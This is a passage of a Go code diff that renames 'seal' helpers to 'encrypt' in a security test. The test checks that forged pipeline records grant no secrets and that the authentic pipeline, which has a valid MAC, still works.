 func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.mustSet("train", "A")
-	a := p.seal("train", "A", "x")
+	a := p.encrypt("train", "A", "x")
 	stored, _ := p.Leader().Store().Pipeline("ml", "train")
 	forge := func(change func(*fsm.Pipeline)) {
 		t.Helper()
@@ -648,7 +653,7 @@ func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
 		f.Variables = []fsm.PipelineVariable{{Name: "A"}, {Name: "DB", Reference: "hizo://ml/db#password"}}
 	})
 	for what, r := range map[string]inject.Request{
-		"all": {Pipeline: true}, "sealed": sealed("A", a),
+		"all": {Pipeline: true}, "encrypted": encrypted("A", a),
 		"reference": {
 			References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}},
 		},
@@ -667,7 +672,7 @@ func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
 		})
 	})
 	forge(func(*fsm.Pipeline) {}) // restore the original, which has a valid MAC
-	if _, err := fetch(ctx, p.train, sealed("A", a)); err != nil {
+	if _, err := fetch(ctx, p.train, encrypted("A", a)); err != nil {
 		t.Errorf("the authentic pipeline: %v", err)
 	}
 }
